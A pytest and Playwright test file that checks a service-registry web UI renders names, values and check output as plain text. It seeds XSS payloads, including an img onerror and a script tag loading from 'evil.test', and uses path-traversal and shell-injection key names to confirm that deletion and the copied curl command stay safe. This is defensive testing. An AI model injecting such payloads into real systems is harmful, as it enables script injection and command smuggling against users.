"""Names, values and output of other users are shown as text and never run as part of a page.

Markup that reached a page would violate its Content-Security-Policy, send a request to another
host, or open a dialog, and each of these fails a test.
"""

import json
import shlex
from collections.abc import Callable, Iterator
from pathlib import Path
from urllib.parse import urlencode

import pytest
from playwright.sync_api import Page, expect

from registry.client import key_path
from registry.testing.process import AgentProcess, wait_until
from support.agents.services import register
from support.inputs.hostile_names import HOSTILE_NAMES

pytestmark = pytest.mark.essential

MARKUP = "<img src=x onerror=alert(1)>"

#: For fields in which a slash is allowed.
SCRIPT = '"\'><script src="//evil.test/x.js"></script><img src=//evil.test/x onerror=alert(1)>'


@pytest.fixture(scope="module")
def _hostile(agent: AgentProcess) -> Iterator[None]:
    check = {
        "Node": MARKUP,
        "CheckID": MARKUP,
        "Name": MARKUP,
        "ServiceID": MARKUP,
        "Status": "critical",
        "Output": SCRIPT,
        "Notes": SCRIPT,
    }
    service = {"ID": MARKUP, "Service": MARKUP, "Tags": [SCRIPT], "Meta": {"about": SCRIPT}}
    node = {"Node": MARKUP, "Address": "10.9.9.9", "NodeMeta": {"about": SCRIPT}}
    client = agent.client
    client.put("/v1/catalog/register", json_body={**node, "Service": service, "Checks": [check]})
    session = client.put("/v1/session/create", json_body={"Name": SCRIPT}).json()["ID"]
    client.put("/v1/kv/" + key_path(MARKUP, MARKUP), {"reason": SCRIPT}, body=SCRIPT.encode())
    client.put("/v1/kv/" + key_path(MARKUP, "lock"), {"acquire": session}, body=b"")
    client.put("/v1/event/fire/" + key_path(MARKUP), body=SCRIPT.encode())
    release = {
        "Files": {"evil/default.json": json.dumps({MARKUP: SCRIPT})},
        "Repository": "evil",
        "Message": SCRIPT,
        "Commit": MARKUP,
    }
    client.put("/v1/release/apply", json_body=release)
    override = {"Application": "evil", "Name": "banner", "Value": MARKUP}
    client.put("/v1/release/apply", json_body={"Set": [override], "Message": SCRIPT})
    yield
    client.put("/v1/release/apply", json_body={"Remove": "evil", "Force": True})
    client.put(f"/v1/session/destroy/{session}")
    client.kv_delete(f"{MARKUP}/", recurse=True)
    client.put("/v1/catalog/deregister", json_body={"Node": MARKUP})


#: The pages, each with one of the texts that it shows.
PAGES = [
    ("overview", MARKUP),
    ("timeline?" + urlencode({"service": MARKUP, "prefix": MARKUP}), SCRIPT),
    ("services", MARKUP),
    (key_path("services", MARKUP) + f"?open={key_path(MARKUP, MARKUP)}", SCRIPT),
    ("nodes", MARKUP),
    (key_path("nodes", MARKUP), SCRIPT),
    ("kv/", MARKUP),
    (key_path("kv", MARKUP, ""), MARKUP),
    (key_path("kv", MARKUP, MARKUP), SCRIPT),
    (key_path("kv", MARKUP, MARKUP, "edit"), SCRIPT),
    ("applications", SCRIPT),
    (key_path("applications", MARKUP), MARKUP),
    ("applications/evil?tab=overrides", MARKUP),
    ("applications/evil?format=yaml", "<script src="),
    ("applications/evil", MARKUP),
    ("applications/evil?tab=releases", SCRIPT),
    ("sessions", SCRIPT),
    ("events", SCRIPT),
]


@pytest.mark.usefixtures("_hostile")
def test_markup_is_shown_as_text(page: Page) -> None:
    for address, shown in PAGES:
        page.goto(address)
        expect(page.get_by_role("main").get_by_text(shown).first).to_be_visible()
        expect(page.locator("img, script:not([src^='./assets/'])")).to_have_count(0)


@pytest.mark.usefixtures("_hostile")
def test_the_palette_shows_markup_as_text(page: Page) -> None:
    page.goto("services")
    page.keyboard.press("Control+k")
    page.keyboard.type("<img")
    expect(page.get_by_role("dialog").get_by_text(MARKUP).first).to_be_visible()
    expect(page.locator("img")).to_have_count(0)


def test_a_key_is_shown_and_deleted_whatever_its_name(page: Page, agent: AgentProcess) -> None:
    client = agent.client
    client.kv_put("victim", b"safe")
    for name in (each for each in HOSTILE_NAMES if not each.endswith("/")):  # that is a folder
        client.put("/v1/txn", json_body=[{"KV": {"Verb": "set", "Key": name, "Value": "b3du"}}])
        page.goto(key_path("kv", name))
        expect(page.get_by_role("main").get_by_text("own", exact=True).last).to_be_visible()
        page.get_by_role("button", name="Delete").click()
        page.get_by_role("dialog").get_by_role("button", name="Delete").click()
        expect(page.get_by_role("dialog")).to_be_hidden()
        assert (client.kv_get(name), client.kv_get("victim")) == (None, b"safe")
    client.kv_delete("victim")


def test_removing_a_member_changes_no_key(page: Page, agent: AgentProcess, tmp_path: Path) -> None:
    client = agent.client
    name = "../../kv/prod/db"

    def status() -> int | None:
        members = client.get("/v1/agent/members").json()
        return next((each["Status"] for each in members if each["Name"] == name), None)

    client.kv_put("prod/db", b"safe")
    join = f"-join=127.0.0.1:{agent.ports['serf_lan']}"
    with AgentProcess(tmp_path, arguments=(join,), name=name) as member:
        wait_until(lambda: status() == 1, "the member")
        member.kill()
        wait_until(lambda: status() == 4, "the member's failure")
    page.goto("cluster")
    page.get_by_role("button", name="Remove").click()
    page.get_by_role("dialog").get_by_role("button", name="Remove").click()
    expect(page.get_by_role("dialog")).to_be_hidden()
    assert client.kv_get("prod/db") == b"safe"
    wait_until(lambda: status() == 3, "the member's removal")
    client.kv_delete("prod/db")


def test_the_copied_curl_command_is_only_that(
    open_window: Callable[..., Page], agent: AgentProcess
) -> None:
    name = "../x'&id&'"
    register(agent.client, name)
    page = open_window(permissions=["clipboard-read", "clipboard-write"])
    page.goto("services?health=none")  # the whole list draws only its first rows
    page.get_by_role("link", name=name).click()
    page.get_by_role("button", name="curl").click()
    command = page.evaluate("navigator.clipboard.readText()")
    assert command.count("'") == 2
    _, url = shlex.split(command)
    assert page.request.get(url).json()[0]["Service"]["Service"] == name
    agent.client.put(key_path("/v1/agent/service/deregister", name))


def test_an_agent_that_blocks_its_keys_shows_the_rest(
    open_window: Callable[..., Page], problems: list[str], tmp_path: Path
) -> None:
    config: dict[str, object] = {"http_config": {"block_endpoints": ["/v1/kv"]}}
    with AgentProcess(tmp_path, arguments=("-dev", "-ui"), config=config) as agent:
        agent.client.put("/v1/agent/check/register", json_body={"Name": "broken", "TTL": "1h"})
        page = open_window(agent)
        page.goto("overview")
        expect(page.get_by_text("Live", exact=True)).to_be_visible()
        expect(page.get_by_role("main").get_by_text("broken").first).to_be_visible()
        page.goto("about:blank")
    problems[:] = [each for each in problems if "403" not in each]
